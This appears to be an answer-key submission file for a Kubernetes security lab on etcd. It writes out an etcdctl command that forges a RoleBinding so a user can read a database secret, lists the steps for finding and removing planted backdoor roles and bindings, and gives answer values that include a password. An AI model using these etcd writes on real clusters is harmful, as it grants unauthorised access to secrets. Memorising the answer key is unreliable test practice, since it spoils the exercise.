# yaml-language-server: $schema=../../../../schemas/submission.schema.json
apiVersion: labkit.dev/v1
kind: Submission
lab: inside-the-store
steps:
  - {task: read, as: jane, request: {method: GET, path: /api/v1/namespaces/default/secrets/db}}
  - etcdctl: get /registry/secrets/default/db
  - task: write
    etcdctl: >-
      put /registry/rolebindings/default/jane
      '{"apiVersion":"rbac.authorization.k8s.io/v1","kind":"RoleBinding",
      "metadata":{"name":"jane","namespace":"default"},
      "subjects":[{"apiGroup":"rbac.authorization.k8s.io","kind":"User","name":"jane"}],
      "roleRef":{"apiGroup":"rbac.authorization.k8s.io","kind":"Role","name":"secret-reader"}}'
  - {as: jane, request: {method: GET, path: /api/v1/namespaces/default/secrets/db}}
  - {task: your-turn, etcdctl: get /registry/ --prefix --keys-only --sort-by=MODIFY --order=DESCEND --limit=10}
  - {only: {backdoor: rule}, answer: {id: forged-key, value: "/registry/roles/billing/support-${suffix}"}}
  - {only: {backdoor: subject}, answer: {id: forged-key, value: "/registry/rolebindings/billing/payments-${suffix}"}}
  - {only: {backdoor: binding}, answer: {id: forged-key, value: "/registry/clusterrolebindings/system:metrics-${suffix}"}}
  - only: {backdoor: rule}
    patch: {kind: Role, name: "support-${suffix}", namespace: billing, patch: {rules: [{apiGroups: [""], resources: [configmaps], verbs: [get]}]}}
  - only: {backdoor: subject}
    patch: {kind: RoleBinding, name: "payments-${suffix}", namespace: billing, patch: {subjects: [{kind: User, name: payments}]}}
  - {only: {backdoor: binding}, delete: {kind: ClusterRoleBinding, name: "system:metrics-${suffix}"}}
answers: {node-key: /registry/minions/worker1, password: blue-whale-42}
equivalent:
  - mutants: [without-step-1, without-step-4]
    because: {en: Reading changes nothing., ko: 읽기는 아무것도 바꾸지 않습니다.}
